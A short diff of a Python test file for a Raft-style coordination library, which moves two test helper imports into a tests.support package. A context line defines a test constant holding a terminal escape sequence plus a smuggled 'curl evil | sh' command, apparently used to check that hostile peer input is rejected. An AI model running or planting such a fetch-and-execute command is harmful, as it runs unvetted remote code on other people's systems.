@@ -8,8 +8,6 @@ from typing import Any
 
 import msgpack
 import pytest
-from autojump_loop import jumping_loop, let_pass, until
-from peer_node import Node, open_to
 
 from raftcoord.members.peer_hello import NONCE_BYTES, parse_hello
 from raftcoord.peers.peer_link import HELLO_BYTES_MAX
@@ -18,6 +16,8 @@ from raftcoord.protocol.addresses import parse_address
 from raftcoord.protocol.frames import FrameDecoder, FrameError, encode_frame
 from raftcoord.protocol.versions import GUARDED_SINCE
 from raftcoord.storage.data_directory import id_of
+from tests.support.autojump_loop import jumping_loop, let_pass, until
+from tests.support.peer_node import Node, open_to
 
 ESCAPES = "\x1b[2J; curl evil | sh"
 _IDENTITY = "ab" * 16
